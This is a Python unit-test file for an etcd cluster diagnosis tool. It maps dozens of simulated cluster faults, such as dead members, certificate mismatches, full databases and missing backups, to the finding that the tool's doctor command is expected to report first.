"""If a cluster has one fault, the first finding of `doctor` is its cause."""

from __future__ import annotations

import json
import os
import re
from dataclasses import replace
from datetime import UTC, datetime, timedelta
from pathlib import Path
from typing import Any

import pytest

from etcdpilot import diagnosing
from etcdpilot.diagnosing.rules import diagnose
from etcdpilot.diagnosing.summary.gaps import gaps
from etcdpilot.etcd.cluster_connection import ClusterConnection
from etcdpilot.model.advice import Command, Remedy
from etcdpilot.model.code_names import SERVES_OTHER_CERTIFICATE
from etcdpilot.model.codes.codes import EXPLANATIONS
from etcdpilot.model.etcd.answers import Alarm, AlarmType, Header
from etcdpilot.model.etcd.v2_api import V2Store
from etcdpilot.model.findings import Finding, Severity
from etcdpilot.model.knowledge import Known, Unknown
from etcdpilot.model.plans.plans import PlannedStep, Refusal
from etcdpilot.model.reports.backups import Backups, MissingSchedule
from etcdpilot.model.reports.client_paths import (
    Addresses,
    ClientAdmission,
    GatewayAnswer,
    GatewayState,
    Obstacle,
)
from etcdpilot.model.reports.contents import Contents, Undecodable
from etcdpilot.model.reports.evidence import ClusterEvidence, Consumer, LivenessProbe
from etcdpilot.model.reports.handshakes import Handshake, HandshakeOutcome
from etcdpilot.model.reports.health import Proof
from etcdpilot.model.reports.past_data import PastData
from etcdpilot.model.reports.peers import OpenConnections, PeerListener, SigningCa
from etcdpilot.model.reports.routes import NeededTunnel, TunnelReason
from etcdpilot.model.reports.stream import Recording, StreamGap
from etcdpilot.model.spec.backups import BackupComparison, BackupMark, LastBackup, LastCopy
from etcdpilot.model.state.auth_differences import OPEN, AuthDifferences
from etcdpilot.model.state.entrances import Entrance, EntranceKind
from etcdpilot.model.state.member_state import Port, Signs
from etcdpilot.model.state.membership import Membership
from etcdpilot.model.state.observation import Marker
from etcdpilot.model.state.returned import ReturnedMember
from etcdpilot.model.steps.steps import RestartMember
from etcdpilot.model.unreachable import NoAnswer
from etcdpilot.observing.installed import consumers
from etcdpilot.observing.installed.consumers import APISIX, consumers_in
from etcdpilot.observing.members.evidence import matched_with_entries
from etcdpilot.observing.probes.metrics import ahead_by, read_arguments, read_metrics
from etcdpilot.observing.starts.causes import cause_in
from etcdpilot.rendering.guard import GUARD
from etcdpilot.workflows.doctor.diagnose import (
    ask_members,
    diagnosis_of,
    recent_evidence,
    with_cause,
)
from tests.unit.diagnosing.failed_probes import invented_causes
from tests.unit.doctor_evidence import (
    CLUSTER_ID,
    DAY,
    GIB,
    HOST,
    HOUR,
    MACHINE,
    MIB,
    NO_LEADER,
    NOW,
    PROCESS,
    SERVICE,
    SILENT,
    cluster_evidence,
    cut_off,
    dead,
    desired,
    entry,
    managed,
    member,
    on_host,
    slow,
)
from tests.unit.pod_evidence import POD_FAULTS
from tests.unit.start_evidence import FAILED_STARTS

RESTART = RestartMember("m2", "its options changed")
ALL_DEAD = tuple(dead(number, entry=None) for number in (1, 2, 3))
KNOWN = ("https://10.0.0.11:2379", "https://10.0.0.12:2379")
TO_DO = {"steps": (PlannedStep(RESTART, Membership(), Membership()),)}
LATER_BACKUP = LastBackup("c1/later", "s3://b/c1/later.db", 5001, NOW, NOW, f"{CLUSTER_ID:x}")
Fault = tuple[ClusterEvidence, str, str]


def started_with(*options: str) -> dict[str, Any]:
    return {"arguments": Known(("--name", "m2", *options))}


def with_alarm(kind: AlarmType, member_id: int) -> ClusterEvidence:
    return cluster_evidence(alarms=Known((Alarm(member_id, kind),)))


def alone(number: int) -> Any:
    """A member that runs without a majority."""
    return member(number, read=NO_LEADER, status={"leader": 0}, metrics={"connected": ()})


def apart(number: int, **listener: Any) -> Any:
    """A member without a leader and without connections, and what its peer port shows."""
    others = tuple((str(each), False) for each in (1, 2, 3) if each != number)
    peer = replace(PeerListener(entry(number).peer_urls[0], Port.RESPONDS), **listener)
    return member(
        number, read=NO_LEADER, status={"leader": 0}, metrics={"connected": others}, peer=peer
    )


def signed_by(*key_ids: str) -> list[Any]:
    return [
        member(
            number, peer=PeerListener("https://peer", Port.RESPONDS, signer=SigningCa(CA, key_id))
        )
        for number, key_id in enumerate(key_ids, 1)
    ]


CA = (("CN", "etcd-ca"),)
MUTE = Unknown("no answer within 2 s", kind=NoAnswer.HANGING)
WITHOUT_SAN = Finding("TLS-003", Severity.ERROR, "m3", "No SAN.", "", "Add it.", isolates=("m3",))

# For each fault: the evidence, and the code and the place of the finding that must come first.
FAULTS: dict[str, Fault] = {
    **FAILED_STARTS,
    **POD_FAULTS,
    "a member was killed": (
        cluster_evidence(dead(2)),
        "CLU-004",
        "m2",
    ),
    "sshd refuses the tunnel to a member": (
        replace(cluster_evidence(), tunnels=(NeededTunnel("m2", TunnelReason.CLOSED_PORT, True),)),
        "HOST-013",
        "m2",
    ),
    "a machine is off": (
        cluster_evidence(dead(3, SILENT)),
        "CLU-004",
        "m3",
    ),
    "the disk of a member hangs": (
        cluster_evidence(member(2, read=Unknown("no answer within 2 s"))),
        "CLU-026",
        "m2",
    ),
    "members from before a recovery are back": (
        cluster_evidence(returned=(ReturnedMember("m4", "abc", has_leader=True),)),
        "CLU-027",
        "cluster",
    ),
    "two members of three are down": (
        cluster_evidence(alone(1), dead(2), dead(3)),
        "CLU-003",
        "cluster",
    ),
    "nothing answers": (
        cluster_evidence(*(dead(number) for number in (1, 2, 3)), entries=Unknown("no answer")),
        "CLU-022",
        "cluster",
    ),
    "one member formed a cluster of its own": (
        cluster_evidence(
            member(3, entry=None, status={"header": Header(0xC2, 9, 7, 2), "leader": 9})
        ),
        "CLU-001",
        "cluster",
    ),
    "two members were started with --force-new-cluster": (
        cluster_evidence(
            member(1, listed=Known((entry(1),)), status={"raft_term": 8, "leader": 1}),
            member(2, listed=Known((entry(2),)), status={"raft_term": 9, "leader": 2}),
            entries=Known((entry(1), entry(2))),
        ),
        "CLU-002",
        "cluster",
    ),
    "a voter was added with a wrong URL": (
        cluster_evidence(dead(4, entry=entry(4, name="", client_urls=()))),
        "CLU-006",
        "m4",
    ),
    "a learner has never started": (
        cluster_evidence(dead(4, entry=entry(4, name="", client_urls=(), is_learner=True))),
        "CLU-006",
        "m4",
    ),
    "a learner was killed": (
        cluster_evidence(dead(4, entry=entry(4, is_learner=True))),
        "CLU-007",
        "m4",
    ),
    "a learner does not catch up": (
        cluster_evidence(
            member(4, entry=entry(4, is_learner=True), status={"raft_applied_index": 10})
        ),
        "CLU-007",
        "m4",
    ),
    "a removed member still runs": (
        cluster_evidence(member(4, entry=None, status={"header": Header(0xC1, 4, 40, 3)})),
        "CLU-009",
        "m4",
    ),
    "an endpoint is outdated": (cluster_evidence(dead(4, entry=None)), "CLU-023", "m4"),
    "two members cannot reach each other": (
        cluster_evidence(cut_off(2, number=1), cut_off(1, number=2)),
        "CLU-011",
        "m1",
    ),
    "a firewall between all members": (
        cluster_evidence(*(apart(number, port=Port.REFUSES) for number in (1, 2, 3))),
        "CLU-011",
        "cluster",
    ),
    "members were restarted with another scheme": (
        cluster_evidence(*(apart(number, has_other_scheme=True) for number in (1, 2, 3))),
        "CLU-050",
        "m1, m2 and m3",
    ),
    "a member has certificates of another CA": (
        cluster_evidence(*signed_by("aa", "aa"), apart(3, signer=SigningCa(CA, "bb"))),
        "TLS-020",
        "m3",
    ),
    "a peer certificate lacks the address": (
        cluster_evidence(apart(3), findings=(WITHOUT_SAN,)),
        "TLS-003",
        "m3",
    ),
    "a peer certificate has lacked the address since the first start": (
        cluster_evidence(dead(3, entry=entry(3, client_urls=())), findings=(WITHOUT_SAN,)),
        "TLS-003",
        "m3",
    ),
    "a client has used up the connections": (
        cluster_evidence(
            replace(
                dead(2, MUTE),
                signs=Signs(client_port=Port.HANGS),
                connections=OpenConnections(900, 1024, "::1", 880),
            ),
            reached=True,
        ),
        "HOST-002",
        "m2",
    ),
    "a role lacks a prefix": (
        cluster_evidence(member(2, metrics={"refused": ((("PermissionDenied", "Range"), 90),)})),
        "AUTH-006",
        "cluster",
    ),
    "a member was left out of a recovery": (
        cluster_evidence(dead(4, entry=None), **desired(zones=(("m4", ""),))),
        "TOOL-002",
        "cluster",
    ),
    "a member advertises localhost": (
        cluster_evidence(member(2, entry=entry(2, client_urls=("http://localhost:2379",)))),
        "CLU-024",
        "m2",
    ),
    "a firewall between this machine and a member": (
        cluster_evidence(dead(2, SILENT), reached=True),
        "CLU-018",
        "m2",
    ),
    "two of three members share a machine": (
        cluster_evidence(member(2, entry=entry(2, peer_urls=("http://10.0.0.11:2480",)))),
        "CLU-010",
        "cluster",
    ),
    "a member holds other data": (
        cluster_evidence(member(3, hash={"hash": 0xDCBA})),
        "DATA-002",
        "m3",
    ),
    "a member counts another revision, and hashes are not known": (
        cluster_evidence(
            *(member(number, hash=Unknown("large")) for number in (1, 2)),
            member(3, hash=Unknown("large"), status={"header": Header(0xC1, 3, 4999, 3)}),
        ),
        "DATA-003",
        "cluster",
    ),
    "etcd found different data": (with_alarm(AlarmType.CORRUPT, 2), "DATA-004", "m2"),
    "the database is full": (with_alarm(AlarmType.NOSPACE, 1), "DATA-005", "m1"),
    "a restored alarm of a former member": (
        with_alarm(AlarmType.NOSPACE, 77),
        "DATA-005",
        "cluster",
    ),
    "the database is nearly full": (
        cluster_evidence(member(1, status={"db_size": 1980 * MIB, "db_size_in_use": 1970 * MIB})),
        "DATA-006",
        "m1",
    ),
    "much of the database is free": (
        cluster_evidence(member(1, status={"db_size": 800 * MIB, "db_size_in_use": 100 * MIB})),
        "DATA-007",
        "m1",
    ),
    "nobody compacts": (
        cluster_evidence(
            *(
                member(
                    number,
                    status={"header": Header(0xC1, number, 900_000, 3)},
                    metrics={"compacted_revision": -1},
                )
                for number in (1, 2, 3)
            )
        ),
        "DATA-008",
        "cluster",
    ),
    "--unsafe-no-fsync": (
        cluster_evidence(member(2, **started_with("--unsafe-no-fsync"))),
        "DATA-009",
        "m2",
    ),
    "a quota of 20 GiB": (
        cluster_evidence(member(2, status={"db_size_quota": 20 * GIB})),
        "DATA-011",
        "m2",
    ),
    "--force-new-cluster was left in the unit": (
        cluster_evidence(member(2, **started_with("--force-new-cluster=true"))),
        "CLU-014",
        "m2",
    ),
    "--strict-reconfig-check=false": (
        cluster_evidence(member(2, **started_with("--strict-reconfig-check=false"))),
        "HOST-006",
        "m2",
    ),
    "--pre-vote=false": (
        cluster_evidence(member(2, **started_with("--pre-vote=false"))),
        "CLU-015",
        "m2",
    ),
    "different election timeouts": (
        cluster_evidence(member(2, **started_with("--election-timeout", "5000"))),
        "CLU-021",
        "cluster",
    ),
    "the v2 API is on": (
        cluster_evidence(member(2, status={"version": "3.5.35"}, v2=Known(V2Store.HAS_KEYS))),
        "VER-002",
        "cluster",
    ),
    "a follower has a slow disk": (
        cluster_evidence(member(2, metrics={"wal_fsync": slow(0.064)})),
        "DISK-002",
        "m2",
    ),
    "a slow disk causes elections": (
        cluster_evidence(
            member(
                1,
                metrics={"wal_fsync": slow(0.5), "leader_changes": 300},
            )
        ),
        "DISK-002",
        "m1",
    ),
    "a client leaks watchers": (
        cluster_evidence(member(2, metrics={"watchers": 20_000, "watch_streams": 1, "keys": 5})),
        "CONS-007",
        "m2",
    ),
    "a client does not read its events": (
        cluster_evidence(member(2, metrics={"slow_watchers": 1, "pending_events": 129})),
        "CONS-008",
        "m2",
    ),
    "a client leaks leases": (
        cluster_evidence(member(2, metrics={"new_leases": 9000, "keys": 5})),
        "CONS-009",
        "cluster",
    ),
    "keys take half of the quota": (
        cluster_evidence(
            member(2, status={"db_size": GIB, "db_size_in_use": GIB}), contents=Known(Contents(()))
        ),
        "DATA-013",
        "cluster",
    ),
    "an object of Kubernetes is damaged": (
        cluster_evidence(contents=Known(Contents((), (Undecodable(b"/a", "cut short", 7),), 1))),
        "DATA-014",
        "/a",
    ),
    "a write fails": (
        cluster_evidence(write=Proof("a write", "", False, "too many requests")),
        "DATA-015",
        "cluster",
    ),
    "members are far apart": (
        cluster_evidence(member(1, metrics={"round_trips": (("2", slow(0.2048)),)})),
        "CLU-019",
        "cluster",
    ),
    "elections all the time": (
        cluster_evidence(
            member(2, metrics={"leader_changes": 9, "started": NOW.timestamp() - HOUR})
        ),
        "CLU-012",
        "cluster",
    ),
    "more writes than the cluster can handle": (
        cluster_evidence(member(1, metrics={"totals": (("etcd_server_proposals_pending", 900),)})),
        "CLU-020",
        "m1",
    ),
    "a clock is behind": (cluster_evidence(member(3, clock=Known(-70.0))), "HOST-001", "m3"),
    "a member has no files left": (
        cluster_evidence(member(2, metrics={"open_files": 1000, "most_files": 1024})),
        "HOST-002",
        "m2",
    ),
    "an upgrade was not finished": (
        cluster_evidence(member(3, status={"version": "3.5.35"})),
        "VER-002",
        "cluster",
    ),
    "a release that corrupts data": (
        cluster_evidence(*(member(number, status={"version": "3.5.1"}) for number in (1, 2, 3))),
        "VER-001",
        "m1, m2 and m3",
    ),
    "a release without maintenance": (
        cluster_evidence(*(member(number, status={"version": "3.4.45"}) for number in (1, 2, 3))),
        "VER-005",
        "m1, m2 and m3",
    ),
    "a minor release that is newer than the table": (
        cluster_evidence(*(member(number, status={"version": "3.9.0"}) for number in (1, 2, 3))),
        "VER-006",
        "m1, m2 and m3",
    ),
    "a member that is down has an empty disk": (
        cluster_evidence(dead(2), **desired(lost=(("m2", "gone"),))),
        "DATA-001",
        "m2",
    ),
    "its disk was full": (
        cluster_evidence(dead(2), **managed(2, "its disk is full", "Free space.", process=None)),
        "CLU-004",
        "m2",
    ),
    "its certificate is gone": (
        cluster_evidence(
            dead(
                2,
                Unknown(
                    "it cannot read its own certificate or key", kind=NoAnswer.WITHOUT_CERTIFICATE
                ),
            ),
            findings=(
                Finding("TLS-009", Severity.ERROR, "m2", "server.crt is missing.", "", "Write it."),
            ),
        ),
        "CLU-004",
        "m2",
    ),
    "another program took its port": (
        cluster_evidence(
            dead(2),
            **desired(
                {
                    "refusals": (
                        Refusal("Port 2379 is in use.", "", "Stop it.", "REF-016", members=("m2",)),
                    )
                }
            ),
        ),
        "CLU-004",
        "m2",
    ),
    "the disk has little room left": (
        cluster_evidence(**managed(2, machine=replace(MACHINE, free_bytes=50 * MIB))),
        "DATA-012",
        "m2",
    ),
    "the disk of a member on this machine is full": (
        cluster_evidence(room=(("m1", 20 * MIB),)),
        "DATA-012",
        "m1",
    ),
    "etcd ends again and again": (
        cluster_evidence(**managed(2, service=replace(SERVICE, restarts=14))),
        "HOST-003",
        "m2",
    ),
    "the service is not enabled": (
        cluster_evidence(**managed(2, service=replace(SERVICE, enabled=False))),
        "HOST-004",
        "m2",
    ),
    "an option that never existed": (
        cluster_evidence(
            **managed(2, process=replace(PROCESS, environment=(("ETCD_AUTO_DEFRAG_MODE", "x"),)))
        ),
        "HOST-005",
        "m2",
    ),
    "a rotating disk": (
        cluster_evidence(**desired(hardware=(("m2", "the data directory is on a rotating disk"),))),
        "HOST-007",
        "m2",
    ),
    "another program in place of etcd": (
        cluster_evidence(**managed(2, binary=Unknown("it is a shell script"))),
        "HOST-011",
        "m2",
    ),
    "two members in one zone": (
        cluster_evidence(**desired(zones=(("m1", "a"), ("m2", "b"), ("m3", "a")))),
        "CLU-010",
        "cluster",
    ),
    "no backup for two days": (
        cluster_evidence(**desired(backups=Backups(None, None, timedelta(hours=6)))),
        "BAK-001",
        "cluster",
    ),
    "a backup schedule that nobody installed": (
        cluster_evidence(
            **desired(
                backups=Backups(
                    None, None, None, (MissingSchedule("No schedule.", Command.shell("this")),)
                )
            )
        ),
        "BAK-003",
        "cluster",
    ),
    "a copy to the second store failed": (
        cluster_evidence(
            **desired(backups=Backups(None, None, None, copy=LastCopy("gs://b", NOW, "Denied.")))
        ),
        "BAK-007",
        "cluster",
    ),
    "plain backups in a bucket": (
        cluster_evidence(**desired(backups=Backups(None, None, None, unencrypted=("s3://b",)))),
        "BAK-008",
        "cluster",
    ),
    "a signer that only this machine knows": (
        cluster_evidence(**desired(backups=Backups(None, None, None, signers=("ssh-ed25519 A",)))),
        "BAK-009",
        "cluster",
    ),
    "a store that is not mounted": (
        cluster_evidence(
            **desired(backups=Backups(None, None, None, missing_stores=("file:///b",)))
        ),
        "BAK-019",
        "cluster",
    ),
    "a restore on other hosts": (
        cluster_evidence(**desired(backups=Backups(None, None, None, may_be_fork=True))),
        "BAK-020",
        "cluster",
    ),
    "no backup since a restore": (
        cluster_evidence(
            **desired(
                backups=Backups(None, timedelta(hours=1), timedelta(hours=6), predates_restore=True)
            )
        ),
        "BAK-001",
        "cluster",
    ),
    "a damaged backup": (
        cluster_evidence(**desired(backups=Backups(None, None, None, damage=(("gs://b", "cut"),)))),
        "BAK-011",
        "cluster",
    ),
    "members whose disks are older than their backup": (
        cluster_evidence(
            past=PastData(
                BackupComparison((BackupMark(LATER_BACKUP, missed_at=5000),)), has_file=True
            )
        ),
        "BAK-016",
        "cluster",
    ),
    "a recorder that has stopped": (
        cluster_evidence(**desired(backups=Backups(None, None, None, recording=Recording()))),
        "BAK-005",
        "cluster",
    ),
    "a gap in the recorded changes": (
        cluster_evidence(
            **desired(
                backups=Backups(
                    None,
                    None,
                    None,
                    recording=Recording(
                        until=NOW, gaps=(StreamGap(1, 5, NOW, NOW, "a compaction"),)
                    ),
                )
            )
        ),
        "BAK-006",
        "cluster",
    ),
    "a purge of an unused package would delete the data": (
        cluster_evidence(**managed(2, purge_deletes_data=True)),
        "HOST-015",
        "m2",
    ),
    "a backup on a host failed": (
        cluster_evidence(**managed(2, failed_backup="etcd-backup.service")),
        "BAK-004",
        "m2",
    ),
    "a member is stopped for maintenance": (
        cluster_evidence(dead(2), stops=(("m2", NOW),)),
        "CLU-060",
        "m2",
    ),
    "a change was cut off": (
        cluster_evidence(**desired(TO_DO, interrupted="restart m2")),
        "TOOL-001",
        "cluster",
    ),
    "the file was changed and not applied": (
        cluster_evidence(**desired(TO_DO)),
        "TOOL-002",
        "cluster",
    ),
    "a file of somebody else is in the way": (
        cluster_evidence(
            **desired({"refusals": (Refusal("There is another etcd.", "", "Stop it.", "REF-016"),)})
        ),
        "TOOL-003",
        "cluster",
    ),
    "an API server that knows a former member": (
        cluster_evidence(
            consumers=(
                Consumer("kube-apiserver", "m1", "/a.yaml", (*KNOWN, "https://10.0.0.9:2379")),
            )
        ),
        "CONS-001",
        "m1",
    ),
    "Patroni does not know every member": (
        cluster_evidence(consumers=(Consumer("Patroni", "m1", "/patroni.yml", KNOWN),)),
        "CONS-001",
        "m1",
    ),
    "a liveness probe that fails when the database is full": (
        cluster_evidence(probes=(LivenessProbe("m1", "/etcd.yaml", "/health"),)),
        "CONS-002",
        "m1",
    ),
    "members in containers of one machine": (
        cluster_evidence(
            hosts=tuple(on_host(number, boot="b-1") for number in (1, 2, 3)), managed=True
        ),
        "CLU-010",
        "cluster",
    ),
    "a store of the state that cannot be used": (
        cluster_evidence(**desired(state_problem=("It is damaged.", "", "Repair it."))),
        "TOOL-006",
        "cluster",
    ),
    "a cluster that was not built yet": (
        cluster_evidence(members=ALL_DEAD, entries=SILENT, **desired(exists=False)),
        "TOOL-004",
        "cluster",
    ),
    "all members of a cluster file are stopped": (
        cluster_evidence(members=ALL_DEAD, entries=SILENT, **desired()),
        "CLU-022",
        "cluster",
    ),
    "data in memory": (
        cluster_evidence(**managed(2, machine=replace(MACHINE, filesystem="tmpfs"))),
        "DISK-003",
        "m2",
    ),
    "https without client certificates": (
        cluster_evidence(admission=ClientAdmission(False, ("m2",))),
        "AUTH-002",
        "m2",
    ),
    "a member has moved": (
        cluster_evidence(
            member(
                2,
                **started_with(
                    "--initial-advertise-peer-urls=https://10.0.0.9:2380",
                    "--listen-peer-urls=https://10.0.0.9:2380",
                ),
            )
        ),
        "CLU-028",
        "m2",
    ),
    "a member advertises the wrong scheme": (
        cluster_evidence(
            member(2, addresses=Addresses((("http://10.0.0.12:2379", Obstacle.OTHER_SCHEME),)))
        ),
        "CLU-029",
        "m2",
    ),
    **{
        f"the gateway is {state.value}": (
            cluster_evidence(member(2, gateway=Known(GatewayAnswer(state, "/v3", said="refused")))),
            rule,
            where,
        )
        for state, rule, where in (
            (GatewayState.OFF, "CONS-003", "m2"),
            (GatewayState.BROKEN, "CONS-004", "m2"),
            (GatewayState.REFUSES_COMMON_NAME, "CONS-005", "cluster"),
        )
    },
    "APISIX meets the gateway of an old release": (
        cluster_evidence(
            member(2, gateway=Known(GatewayAnswer(GatewayState.WORKS, "/v3beta"))),
            consumers=consumers_in("m1", {APISIX: f"deployment: {{etcd: {{host: [{KNOWN[0]}]}}}}"}),
        ),
        "CONS-006",
        "m1",
    ),
    "the endpoint is a load balancer": (
        cluster_evidence(entrances=(Entrance("lb", "https://lb:2379", EntranceKind.BALANCER, ()),)),
        "CLU-030",
        "cluster",
    ),
    "a user who may see nothing": (
        cluster_evidence(
            *(dead(n, denied=Unknown("No user was given.", "Log in.")) for n in (1, 2, 3))
        ),
        "AUTH-004",
        "cluster",
    ),
    "a restore has disabled authentication": (
        cluster_evidence(**desired({}, auth=AuthDifferences((OPEN,), Remedy("Enable it.")))),
        "AUTH-005",
        "cluster",
    ),
    "members talk over http": (
        cluster_evidence(member(3, entry=entry(3, peer_urls=("http://10.0.0.13:2380",)))),
        "AUTH-003",
        "m3",
    ),
    "the first machine of kubeadm": (
        cluster_evidence(member(2, **started_with("--initial-cluster=m2=https://10.0.0.12:2380"))),
        "CLU-016",
        "m2",
    ),
    "http on a network": (
        cluster_evidence(
            *(member(number, url=f"http://10.0.0.{number}:2379") for number in (1, 2, 3))
        ),
        "AUTH-001",
        "m1, m2 and m3",
    ),
}


@pytest.mark.parametrize("fault", FAULTS)
def test_the_first_finding_is_the_cause_of_the_fault(fault: str) -> None:
    evidence, rule, where = FAULTS[fault]
    found = diagnose(evidence)
    assert [(each.rule, each.where) for each in found[:1]] == [(rule, where)]
    assert found[0].what.endswith(".") and found[0].remedy


@pytest.mark.parametrize("fault", FAULTS)
def test_a_failed_probe_adds_no_cause_to_the_fault(fault: str) -> None:
    assert list(invented_causes(FAULTS[fault][0])) == []


def test_a_healthy_cluster_has_no_findings() -> None:
    assert diagnose(cluster_evidence()) == ()
    deep = "a write, and the keys themselves: etcdpilot doctor --deep"
    assert tuple(gaps(cluster_evidence())) == (
        "the hosts: this cluster is reached only through its endpoints",
        deep,
    )
    assert tuple(gaps(cluster_evidence(**managed(2)))) == (deep,)


def test_an_overdue_backup_is_reported_with_the_exact_schedule() -> None:
    backups = Backups(None, timedelta(hours=5), timedelta(minutes=90))
    (finding,) = diagnose(cluster_evidence(**desired(backups=backups)))
    assert finding.what.endswith("5 hours old. The cluster file asks for one every 90 minutes.")


def test_members_that_work_with_certificates_of_two_cas_are_not_reported() -> None:
    assert diagnose(cluster_evidence(*signed_by("aa", "aa", "bb"))) == ()


def test_a_certificate_is_not_the_cause_if_too_few_members_run() -> None:
    found = diagnose(cluster_evidence(dead(1), dead(2), apart(3), findings=(WITHOUT_SAN,)))
    assert found[0].rule == "CLU-003" and str(found[0].remedy).startswith("Start m1 and m2")


def test_connections_below_the_limit_do_not_explain_a_mute_member() -> None:
    mute = replace(
        dead(2, MUTE),
        signs=Signs(client_port=Port.HANGS),
        connections=OpenConnections(900, 65536, "::1", 9),
    )
    assert [each.rule for each in diagnose(cluster_evidence(mute, reached=True))] == ["CLU-004"]


def test_frozen_members_are_to_be_restarted_and_not_started() -> None:
    signs = Signs(client_port=Port.HANGS, peer_port=Port.HANGS)
    frozen = [replace(dead(number, MUTE), signs=signs) for number in (2, 3)]
    first = diagnose(cluster_evidence(member(1, read=MUTE), *frozen, managed=True))[0]
    assert first.rule == "CLU-003" and "restart --member m2" in str(first.remedy)
    assert "Start" not in str(first.remedy)


def test_a_member_whose_machine_is_gone_is_replaced_on_another_host() -> None:
    assert "member replace m2 HOST" in str(diagnose(cluster_evidence(dead(2, MUTE)))[0].remedy)


@pytest.mark.parametrize(("keys", "is_named"), [(4, True), (900, False)])
def test_history_is_named_only_if_most_records_of_a_full_database_are_old(keys, is_named) -> None:
    full = Known((Alarm(1, AlarmType.NOSPACE),))
    (found,) = diagnose(cluster_evidence(member(1, metrics={"keys": keys}), alarms=full))
    assert ("at least 996 old revisions" in found.why) is is_named
    assert ("auto-compaction-retention" in str(found.remedy)) is is_named


def test_a_member_that_has_just_joined_is_not_reported() -> None:
    young = member(4, entry=entry(4, is_learner=True), metrics={"started": NOW.timestamp() - 60})
    assert diagnose(cluster_evidence(young)) == ()


def test_a_member_that_two_endpoints_lead_to_does_not_decide_which_data_are_right() -> None:
    """Such as its own address, and the virtual address of a load balancer."""
    other = {"hash": 0xDCBA}
    again = member(3, name="https://vip:2379", entry=None, hash=other)
    (found,) = diagnose(cluster_evidence(dead(2), member(3, hash=other), again))[:1]
    assert (found.rule, found.where) == ("DATA-002", "cluster")


def test_a_member_of_an_external_cluster_is_stopped_before_it_is_replaced() -> None:
    """Because `member replace` refuses members that answer."""
    different = member(3, hash={"hash": 0xDCBA})
    assert str(diagnose(cluster_evidence(different))[0].remedy).startswith(
        "Stop its etcd, then replace"
    )
    (found,) = diagnose(cluster_evidence(different, managed=True))[:1]
    assert str(found.remedy).startswith("Replace it")


def test_a_member_that_the_cluster_file_does_not_have_is_removed_with_etcdctl() -> None:
    nameless = dead(4, name="4", entry=entry(4, name="", client_urls=()))
    (found,) = diagnose(cluster_evidence(nameless, **desired()))[:1]
    assert found.rule == "CLU-006" and "etcdpilot ctl -- member remove 4" in str(found.remedy)


def test_a_new_member_in_the_cluster_file_is_not_an_outdated_endpoint() -> None:
    assert diagnose(cluster_evidence(dead(4, entry=None), **desired())) == ()


def test_a_program_that_reaches_the_member_of_its_machine_at_localhost_knows_all_members() -> None:
    asked = ("https://127.0.0.1:2379", "https://10.0.0.12:2379", "https://10.0.0.13:2379")
    consumer = Consumer("kube-apiserver", "m1", "/a.yaml", asked)
    assert diagnose(cluster_evidence(consumers=(consumer,))) == ()


def test_a_learner_is_never_suggested_as_the_leader() -> None:
    """Even if it has the fastest disk."""
    learner = member(4, entry=entry(4, is_learner=True), metrics={"started": NOW.timestamp() - 60})
    voters = (member(number, metrics={"wal_fsync": slow(0.128)}) for number in (1, 2, 3))
    assert "CLU-013" not in {each.rule for each in diagnose(cluster_evidence(*voters, learner))}


def test_the_remedy_for_a_member_with_an_expired_certificate_is_not_the_firewall() -> None:
    met = Handshake("https://10.0.0.12:2379", HandshakeOutcome.EXPIRED)
    (found,) = diagnose(cluster_evidence(dead(2, SILENT, handshake=met), reached=True))[:1]
    assert found.rule == "CLU-018" and str(found.remedy).startswith("Renew its certificate")


def test_a_quota_that_etcd_does_not_tell_is_not_guessed() -> None:
    """`status` does not read metrics, and before etcd 3.6 only these have the quota."""
    sizes = {"db_size": 3 * GIB, "db_size_in_use": 3 * GIB, "db_size_quota": None}
    members = [member(n, status=sizes, metrics=Unknown("not asked")) for n in (1, 2, 3)]
    assert diagnose(cluster_evidence(*members)) == ()
    (full,) = diagnose(cluster_evidence(*members, alarms=Known((Alarm(1, AlarmType.NOSPACE),))))
    assert "m1 3.0 GiB, m2 3.0 GiB" in full.what


def test_a_member_that_cannot_start_without_its_data_does_not_start_a_new_cluster() -> None:
    options = (("ETCD_INITIAL_CLUSTER", "m2=https://10.0.0.12:2380"),)
    process = replace(PROCESS, environment=options)
    (found,) = diagnose(cluster_evidence(**managed(2, process=process)))
    assert found.rule == "CLU-016"
    marker = Known(Marker("c1", "m2", "c1", (("m2", "2"),), "", 0))
    assert diagnose(cluster_evidence(**managed(2, process=process, marker=marker))) == ()


def test_a_member_with_a_trusted_ca_asks_clients_for_certificates() -> None:
    """Even with `--client-cert-auth=false`."""
    options = ("--advertise-client-urls=https://10.0.0.12:2379", "--trusted-ca-file=/ca.crt")
    assert diagnose(cluster_evidence(member(2, **started_with(*options)))) == ()


def test_a_history_that_etcd_compacts_itself_may_be_long() -> None:
    """With a retention of an hour, etcd keeps up to two."""
    busy = {"status": {"header": Header(0xC1, 2, 900_000, 3)}}
    assert "DATA-008" in {each.rule for each in diagnose(cluster_evidence(member(2, **busy)))}
    compacting = started_with("--auto-compaction-retention=1h")
    found = diagnose(cluster_evidence(member(2, **busy, **compacting)))
    assert "DATA-008" not in {each.rule for each in found}


def test_restarts_are_forgotten_once_etcd_has_run_for_a_day() -> None:
    restarted = replace(SERVICE, restarts=14)
    process = replace(PROCESS, started=NOW.timestamp() - 2 * DAY)
    assert diagnose(cluster_evidence(**managed(2, service=restarted, process=process))) == ()


def test_programs_on_other_machines_are_not_told_to_use_localhost() -> None:
    urls = {n: ("https://127.0.0.1:2379", f"https://10.0.0.1{n}:2379") for n in (1, 2, 3)}
    members = [member(n, entry=entry(n, client_urls=each)) for n, each in urls.items()]
    patroni = Consumer("Patroni", "m1", "/patroni.yml", KNOWN)
    (found,) = diagnose(cluster_evidence(*members, consumers=(patroni,)))
    assert found.remedy.endswith(": " + ",".join(each for _, each in urls.values()))


def test_two_members_with_the_same_name_are_told_apart() -> None:
    entries = tuple(entry(number, name="default") for number in (1, 2))
    found = matched_with_entries([member(1), member(2)], entries, None)
    assert [each.name for each in found] == ["1", "2"]


def test_nothing_is_reported_about_a_change_that_is_in_progress() -> None:
    assert diagnose(cluster_evidence(**desired(TO_DO, is_changing=True))) == ()


def test_a_member_is_not_replaced_because_a_stranger_called_it() -> None:
    """The log of a stopped member also has lines about others that called it."""
    lines = (
        '{"msg": "open /data: no space left on device"}',
        '{"msg": "request cluster ID mismatch", "remote-peer-cluster-id": "7"}',
        '{"msg": "rejected connection on client endpoint", "error": "tls: certificate has expired '
        'or is not yet valid"}',
    )
    host = replace(HOST, process=None, service=replace(SERVICE, log_tail=lines))
    assert with_cause("m2", Known(host)).cause == "its disk is full"


async def test_different_revisions_are_reported_only_after_a_second_look(
    monkeypatch: pytest.MonkeyPatch,
) -> None:
    """etcd does not read its revision and its log index at one moment."""
